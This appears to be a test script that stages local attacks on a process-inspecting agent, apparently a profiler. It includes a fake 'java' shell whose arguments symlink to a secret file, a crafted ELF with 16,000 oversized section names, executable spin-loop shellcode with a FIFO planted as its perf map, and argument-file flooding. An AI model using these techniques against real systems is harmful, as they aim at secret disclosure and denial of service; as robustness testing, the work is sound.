"""Attacks on the agent by a local user. Usage: attack.py DIRECTORY. Runs until its input ends."""

import ctypes
import mmap
import os
import platform
import socket
import struct
import subprocess
import sys
import threading

os.chdir(sys.argv[1])


def java(*arguments):
    """A shell that looks like Java, ignores its arguments and ends with the input."""
    return subprocess.Popen(["java", "-s", *arguments], executable="/bin/sh")


def map_crafted_elf():
    """Maps a 2 MB file whose 16,000 sections all have the same name of 1 MiB."""
    name, count = b"a" * (1 << 20) + b"\0" * 8, 16000
    with open("/bin/sh", "rb") as program:
        header = program.read(32) + struct.pack("<QQI6H", 0, 64 + len(name), 0, 64, 56, 0, 64, count, 0)
    with open("crafted.so", "wb") as file:
        file.write(header + name + struct.pack("<IIQQQQ24x", 0, 3, 0, 0, 64, len(name)) * count)
    with open("crafted.so", "rb") as file:
        return mmap.mmap(file.fileno(), 0, prot=mmap.PROT_READ | mmap.PROT_EXEC)


def spin_with_fifo_as_perf_map():
    """Runs an endless loop in anonymous memory, so that the profiler looks for a perf map."""
    os.mkfifo(f"/tmp/perf-{os.getpid()}.map")
    code = mmap.mmap(-1, 4096, mmap.MAP_PRIVATE, mmap.PROT_READ | mmap.PROT_WRITE | mmap.PROT_EXEC)
    code.write(b"\xeb\xfe" if platform.machine() == "x86_64" else b"\0\0\0\x14")
    spin = ctypes.CFUNCTYPE(None)(ctypes.addressof(ctypes.c_char.from_buffer(code)))
    threading.Thread(target=spin, daemon=True).start()
    return code


os.symlink(os.path.abspath("secret"), "link")
os.mkfifo("fifo")
with open("words", "w") as words:
    words.write("w " * 32000)
with open("options", "w") as options:
    options.write("Shop")
children = [java("@link"), java("@options"), java("@fifo"), java(*["@words"] * 2000)]
kept = [map_crafted_elf(), spin_with_fifo_as_perf_map(), socket.create_server(("127.0.0.1", 0))]
print(children[0].pid, children[1].pid, flush=True)
sys.stdin.read()
os.unlink(f"/tmp/perf-{os.getpid()}.map")
os._exit(0)
